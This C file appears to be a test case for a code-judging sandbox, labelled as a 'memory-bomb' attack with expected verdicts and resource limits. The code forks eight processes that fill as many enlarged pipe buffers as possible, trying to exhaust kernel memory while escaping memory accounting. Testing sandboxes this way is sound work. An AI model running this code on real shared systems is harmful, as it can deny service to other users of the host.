// attack: keeps memory in the buffers of pipes, as many and as large as it may
// row: memory-bomb
// limits: cpu 15 s, wall 30 s, memory 32 MiB
// allowed: MLE RTE AC
// except restricted: the kernel's buffers are not counted as memory
// prints: anything
// remains: no memory of the kernel's
// except trusted: without a group, buffers of pipes are nobody's memory
#define _GNU_SOURCE
#include <fcntl.h>
#include <string.h>
#include <unistd.h>

static char block[1 << 16];

int main(void) {
    memset(block, 1, sizeof block);
    for (int processes = 0; processes < 8; processes++) {
        if (fork() == 0) {
            int ends[2];
            while (pipe2(ends, O_NONBLOCK) == 0) {
                fcntl(ends[1], F_SETPIPE_SZ, 1 << 20);
                while (write(ends[1], block, sizeof block) > 0) {
                }
            }
            for (;;) pause();
        }
    }
    sleep(1);
}
